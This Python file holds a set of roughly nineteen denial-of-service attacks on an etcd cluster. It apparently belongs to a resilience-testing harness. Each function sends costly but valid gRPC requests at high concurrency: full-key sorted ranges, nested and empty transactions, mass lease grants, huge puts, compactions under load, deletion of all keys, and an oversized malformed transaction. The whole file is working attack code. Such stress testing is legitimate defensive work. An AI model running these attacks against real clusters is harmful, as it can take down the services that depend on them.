"""Attacks on the etcd service that use valid but expensive requests, sent with grpcio."""

from __future__ import annotations

import itertools
import threading
from collections.abc import Iterable, Iterator
from itertools import repeat

from google.protobuf.message import Message

from attacks.target import AttackTarget
from harness.etcd_cluster import COMPACT, PUT, RANGE, TXN, UnaryClient
from quorate.net.wire.etcd import etcd_pb2 as pb

RANGE_START, RANGE_END = b"key/", b"key0"
KEYS = 100_000
DELETE_RANGE = "/etcdserverpb.KV/DeleteRange"
GRANT, REVOKE = "/etcdserverpb.Lease/LeaseGrant", "/etcdserverpb.Lease/LeaseRevoke"
ALL_KEYS_REQUEST = pb.RangeRequest(key=RANGE_START, range_end=RANGE_END)
LAST_BY_VALUE = pb.RangeRequest(
    key=RANGE_START, range_end=RANGE_END, limit=1, sort_target=pb.RangeRequest.VALUE, sort_order=pb.RangeRequest.DESCEND
)


def send_requests(target: AttackTarget, path: str, requests: Iterable[Message], concurrency: int = 1) -> None:
    """Call one gRPC method with each request, and record the results on `target`."""
    with UnaryClient(target.endpoint) as calls:
        calls.call_all(path, requests, concurrency, lambda error: target.record(error or "done"))


def batch_into_txns(operations: Iterable[pb.RequestOp], size: int = 125) -> Iterator[pb.TxnRequest]:
    remaining = iter(operations)
    while batch := list(itertools.islice(remaining, size)):
        yield pb.TxnRequest(success=batch)


def put_all_keys(lease: int = 0) -> Iterator[pb.RequestOp]:
    """Yield a put operation for each of the 100,000 keys."""
    for number in range(KEYS):
        yield pb.RequestOp(request_put=pb.PutRequest(key=b"key/%06d" % number, value=b"v" * 100, lease=lease))


def nothing(target: AttackTarget) -> None:
    """Do nothing, to measure the baseline of this machine."""
    target.wait_for_start()
    threading.Event().wait()


def sorted_ranges_in_txn(target: AttackTarget) -> None:
    """Repeat a 315-byte transaction with one put and 19 ranges over all keys, sorted by value with limit 1."""
    put = pb.RequestOp(request_put=pb.PutRequest(key=b"x", value=b"x"))
    target.wait_for_start()
    send_requests(target, TXN, repeat(pb.TxnRequest(success=[put, *[pb.RequestOp(request_range=LAST_BY_VALUE)] * 19])))


def compares_over_ranges(target: AttackTarget, concurrency: int = 1) -> None:
    """Repeat a transaction with 9 comparisons that each cover all keys."""
    compare = pb.Compare(
        key=RANGE_START,
        range_end=RANGE_END,
        target=pb.Compare.VALUE,
        result=pb.Compare.NOT_EQUAL,
        value=b"something else",
    )
    put = pb.RequestOp(request_put=pb.PutRequest(key=b"x", value=b"x"))
    target.wait_for_start()
    send_requests(target, TXN, repeat(pb.TxnRequest(compare=[compare] * 9, success=[put])), concurrency)


def compares_at_once(target: AttackTarget) -> None:
    """Run 300 concurrent transactions that compare all keys. They are small but expensive for every node."""
    compares_over_ranges(target, concurrency=300)


def transactions_at_once(target: AttackTarget) -> None:
    """Run 1,000 concurrent transactions that each delete 125 small ranges."""
    ranges = (pb.DeleteRangeRequest(key=b"%03d" % number, range_end=b"%03d0" % number) for number in range(125))
    request = pb.TxnRequest(success=[pb.RequestOp(request_delete_range=key_range) for key_range in ranges])
    target.wait_for_start()
    send_requests(target, TXN, repeat(request), concurrency=1_000)


def empty_transactions(target: AttackTarget) -> None:
    """Run 100 concurrent transactions that each contain 2,000 empty nested transactions."""
    inner = pb.TxnRequest(success=[pb.RequestOp(request_txn=pb.TxnRequest())] * 63)
    target.wait_for_start()
    send_requests(target, TXN, repeat(pb.TxnRequest(success=[pb.RequestOp(request_txn=inner)] * 32)), concurrency=100)


def sorted_ranges_at_once(target: AttackTarget) -> None:
    """Run 300 concurrent ranges over all keys, sorted by value with limit 1."""
    target.wait_for_start()
    send_requests(target, RANGE, repeat(LAST_BY_VALUE), concurrency=300)


def ranges_of_an_old_revision(target: AttackTarget) -> None:
    """Overwrite all keys, then run 20 concurrent ranges over all keys at the earlier revision."""
    with UnaryClient(target.endpoint) as calls:
        revision = calls.call(RANGE, pb.RangeRequest(key=b"x"), pb.RangeResponse).header.revision
    send_requests(target, TXN, batch_into_txns(put_all_keys()), concurrency=8)
    target.wait_for_start()
    request = pb.RangeRequest(
        key=RANGE_START, range_end=RANGE_END, revision=revision, limit=1, min_mod_revision=1 << 40
    )
    send_requests(target, RANGE, repeat(request), concurrency=20)


def deletion_of_all_keys(target: AttackTarget) -> None:
    """Repeatedly delete all 100,000 keys in one request that returns their values, and write them again."""
    delete = pb.DeleteRangeRequest(key=RANGE_START, range_end=RANGE_END, prev_kv=True)
    target.wait_for_start()
    while True:
        send_requests(target, DELETE_RANGE, [delete])
        send_requests(target, TXN, batch_into_txns(put_all_keys()), concurrency=8)


def lease_with_all_keys(target: AttackTarget) -> None:
    """Revoke a lease to which all 100,000 keys are attached."""
    send_requests(target, GRANT, [pb.LeaseGrantRequest(TTL=600, ID=7)])
    send_requests(target, TXN, batch_into_txns(put_all_keys(lease=7)), concurrency=8)
    target.wait_for_start()
    send_requests(target, REVOKE, [pb.LeaseRevokeRequest(ID=7)])
    threading.Event().wait()


def many_leases(target: AttackTarget) -> None:
    """Grant as many leases as possible, with 500 concurrent requests."""
    target.wait_for_start()
    send_requests(target, GRANT, repeat(pb.LeaseGrantRequest(TTL=600)), concurrency=500)


def nested_transactions(target: AttackTarget) -> None:
    """Run 4 concurrent transactions of 1,600 puts in 16 nested transactions, which is close to the limit."""
    inner = itertools.islice(batch_into_txns(put_all_keys(), size=100), 16)
    request = pb.TxnRequest(success=[pb.RequestOp(request_txn=txn) for txn in inner])
    target.wait_for_start()
    send_requests(target, TXN, repeat(request), concurrency=4)


def small_operations(target: AttackTarget) -> None:
    """Run 64 concurrent transactions of 1,760 tiny puts each, which are appended to the log as a batch."""
    small = [pb.RequestOp(request_put=pb.PutRequest(key=b"%03x" % number, prev_kv=True)) for number in range(1_760)]
    nested = [pb.TxnRequest(success=small[first : first + 110]) for first in range(0, len(small), 110)]
    request = pb.TxnRequest(success=[pb.RequestOp(request_txn=txn) for txn in nested])
    target.wait_for_start()
    send_requests(target, TXN, repeat(request), concurrency=64)


def small_transactions(target: AttackTarget) -> None:
    """Run 1,000 concurrent transactions of 128 tiny puts each."""
    small = [pb.RequestOp(request_put=pb.PutRequest(key=b"%02x" % number)) for number in range(128)]
    target.wait_for_start()
    send_requests(target, TXN, repeat(pb.TxnRequest(success=small)), concurrency=1_000)


def compaction_of_a_hot_key(target: AttackTarget) -> None:
    """Compact the history of a key that was written 200,000 times."""
    send_requests(target, PUT, repeat(pb.PutRequest(key=b"hot"), 200_000), concurrency=1_000)
    with UnaryClient(target.endpoint) as calls:
        revision = calls.call(RANGE, pb.RangeRequest(key=b"x"), pb.RangeResponse).header.revision
    target.wait_for_start()
    send_requests(target, COMPACT, [pb.CompactionRequest(revision=revision)])
    threading.Event().wait()


def largest_puts(target: AttackTarget) -> None:
    """Run 8 concurrent puts of 1.4 MB values."""
    target.wait_for_start()
    send_requests(target, PUT, repeat(pb.PutRequest(key=b"large", value=b"x" * 1_400_000)), concurrency=8)


def small_puts(target: AttackTarget) -> None:
    """Overload the cluster with 2,000 concurrent small puts."""
    target.wait_for_start()
    send_requests(target, PUT, repeat(pb.PutRequest(key=b"small", value=b"x" * 100)), concurrency=2_000)


def compactions_under_reads(target: AttackTarget) -> None:
    """Repeatedly rewrite and compact all keys while 8 concurrent ranges read all of them."""
    reader = threading.Thread(target=send_requests, args=(target, RANGE, repeat(ALL_KEYS_REQUEST), 8), daemon=True)
    target.wait_for_start()
    reader.start()
    with UnaryClient(target.endpoint) as calls:
        while True:
            send_requests(target, TXN, batch_into_txns(put_all_keys()), concurrency=8)
            revision = calls.call(RANGE, pb.RangeRequest(key=b"x"), pb.RangeResponse).header.revision
            send_requests(target, COMPACT, [pb.CompactionRequest(revision=revision)])


def transactions_of_empty_operations(target: AttackTarget) -> None:
    """Run 4 concurrent transactions of 750,000 empty operations, which should be refused."""
    request = pb.TxnRequest.FromString(b"\x12\0" * 750_000)
    target.wait_for_start()
    send_requests(target, TXN, repeat(request), 4)


ATTACKS = (
    nothing,
    sorted_ranges_in_txn,
    compares_over_ranges,
    compares_at_once,
    transactions_at_once,
    empty_transactions,
    sorted_ranges_at_once,
    ranges_of_an_old_revision,
    deletion_of_all_keys,
    lease_with_all_keys,
    many_leases,
    nested_transactions,
    transactions_of_empty_operations,
    small_operations,
    small_transactions,
    largest_puts,
    small_puts,
    compactions_under_reads,
    compaction_of_a_hot_key,
)
